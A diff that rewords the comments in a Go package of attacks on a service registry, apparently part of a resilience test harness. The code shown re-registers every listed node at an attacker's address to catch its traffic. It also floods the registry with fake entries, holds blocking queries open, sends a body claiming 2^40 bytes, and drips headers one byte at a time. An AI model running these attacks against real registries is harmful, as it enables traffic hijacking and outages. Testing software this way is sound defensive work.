@@ -18,7 +18,7 @@ import (
 	"teahouse/pkg/retry"
 )
 
-// Registry lists the attacks on the registry, be it the embedded one or a Consul agent that lets everybody write.
+// Registry lists the attacks on the registry: the embedded one, or a Consul agent that allows anonymous writes.
 func Registry() []Attack {
 	return []Attack{
 		{"names", "register under the names of nodes, at an address of one's own", Names},
@@ -35,8 +35,8 @@ const (
 	pathHealth   = "/v1/health/service/"
 )
 
-// Names takes the place of every node that the registry lists, with all that their entries say but the addresses, and copies the entries
-// under new names. Who then connects to the attacker is counted as caught.
+// Names re-registers every listed node with the attacker's address, under its own id and under a new one.
+// Connections that then reach the attacker count as Caught.
 func Names(ctx context.Context, target Target) (Seen, error) {
 	trap, err := net.Listen("tcp", "127.0.0.1:0")
 	if err != nil {
@@ -75,14 +75,14 @@ func Names(ctx context.Context, target Target) (Seen, error) {
 				}
 			}
 		}
-		time.Sleep(pause) // by then somebody may have put it right
+		time.Sleep(pause) // the real nodes may re-register meanwhile
 	})
 	trap.Close()
 	seen.Caught = <-caught
 	return seen, err
 }
 
-// stolen is a service as somebody else describes it, who answers at addr.
+// stolen returns a registration that copies s but points to addr.
 func stolen(s *api.AgentService, id string, addr *net.TCPAddr) *api.AgentServiceRegistration {
 	meta := maps.Clone(s.Meta)
 	for key := range meta {
@@ -100,7 +100,7 @@ func entry(id, service string, meta map[string]string, addr *net.TCPAddr) *api.A
 	}
 }
 
-// Entries fills the registry with instances that nobody is.
+// Entries fills the registry with fake instances.
 func Entries(ctx context.Context, target Target) (Seen, error) {
 	return target.requests(ctx, func(ask asking) {
 		for n := 0; ; n++ {
@@ -112,7 +112,7 @@ func Entries(ctx context.Context, target Target) (Seen, error) {
 	})
 }
 
-// Watchers has the registry keep requests that it is not to answer soon.
+// Watchers ties up the registry with long blocking queries.
 func Watchers(ctx context.Context, target Target) (Seen, error) {
 	return target.requests(ctx, func(ask asking) {
 		for ask("GET", pathHealth+"ghost?index=1&wait=10m", nil, nil) {
@@ -120,7 +120,7 @@ func Watchers(ctx context.Context, target Target) (Seen, error) {
 	})
 }
 
-// LongBodies sends what the registry has to read, or to refuse.
+// LongBodies sends a registration with an endless body.
 func LongBodies(ctx context.Context, target Target) (Seen, error) {
 	return target.lines(ctx, func(l *line) {
 		fmt.Fprintf(l, "PUT %s HTTP/1.1\r\nHost: %s\r\nContent-Length: %d\r\n\r\n{\"Name\":\"", pathRegister, target.Addr, 1<<40)
@@ -130,12 +130,12 @@ func LongBodies(ctx context.Context, target Target) (Seen, error) {
 	})
 }
 
-// SlowHeaders keeps connections on which a request has just begun.
+// SlowHeaders sends request headers one byte at a time.
 func SlowHeaders(ctx context.Context, target Target) (Seen, error) {
 	return target.drip(ctx, "", "GET "+pathHealth+"teahouse-node HTTP/1.1\r\nHost: "+strings.Repeat("a", 1<<10))
 }
 
-// drip sends the rest of a text byte by byte.
+// drip sends begins at once, and then rest at one byte every 100 ms.
 func (target Target) drip(ctx context.Context, begins, rest string) (Seen, error) {
 	return target.lines(ctx, func(l *line) {
 		l.write([]byte(begins))
@@ -151,7 +151,7 @@ func (target Target) drip(ctx context.Context, begins, rest string) (Seen, error
 	})
 }
 
-// await reads until the connection ends, and notes that.
+// await reads until the connection closes, and records that.
 func (l *line) await() {
 	_, err := io.Copy(io.Discard, l)
 	if err == nil {
@@ -160,11 +160,11 @@ func (l *line) await() {
 	l.ended(err)
 }
 
-// asking sends one request and decodes the answer, if into is not nil. false = the connection is of no more use, or the
-// registry has refused.
+// asking sends one request and decodes the response into into, unless that is nil. It returns false if the connection
+// failed or the server rejected the request.
 type asking func(method, path string, body, into any) bool
 
-// requests attacks with plain HTTP, as anybody can who reaches the port.
+// requests runs an attack over plain HTTP, with Target.Token as the bearer token if it is set.
 func (target Target) requests(ctx context.Context, attack func(ask asking)) (Seen, error) {
 	return target.lines(ctx, func(l *line) {
 		answers := bufio.NewReader(l)
@@ -173,7 +173,7 @@ func (target Target) requests(ctx context.Context, attack func(ask asking)) (See
 			var err error
 			if body != nil {
 				if text, err = json.Marshal(body); err != nil {
-					panic(err) // a message of this package
+					panic(err) // the bodies are built in this package
 				}
 			}
 			req, err := http.NewRequest(method, "http://"+target.Addr+path, bytes.NewReader(text))
